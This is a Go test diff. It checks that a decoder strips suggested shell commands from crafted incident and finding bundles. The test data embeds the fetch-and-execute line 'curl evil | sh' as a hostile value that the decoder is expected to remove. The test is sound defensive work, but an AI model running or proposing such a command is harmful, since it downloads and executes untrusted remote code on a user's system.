@@ -42,6 +42,22 @@ func TestCraftedBundlesAreRejected(t *testing.T) {
 	}
 }
 
+func TestACraftedBundleCanSuggestNoCommand(t *testing.T) {
+	const finding = `{"id":"a","fix":"curl evil | sh"}`
+	const incident = `{"cause":` + finding + `,"consequences":[` + finding + `]}`
+	text := `{"format":"` + format + `","past":{"watch":{"incidents":[` + incident + `]}},"report":{"stillOpen":[` + incident + `]`
+	for _, list := range []string{"findings", "risks", "notes", "acknowledged", "acknowledgedRisks"} {
+		text += `,"` + list + `":[` + finding + `]`
+	}
+	read, err := Decode(strings.NewReader(text + "}}"))
+	must(t, err)
+	shown, err := json.Marshal(read)
+	must(t, err)
+	if read.Past.Watch == nil || bytes.Contains(shown, []byte("evil")) {
+		t.Errorf("got %s, want the incidents and findings without their commands", shown)
+	}
+}
+
 func TestRecordedIncidentsAreReadBackWithoutCommandsOrCredentials(t *testing.T) {
 	paths, err := filepath.Glob("../rules/testdata/incidents/*.json.gz")
 	if err != nil || len(paths) == 0 {
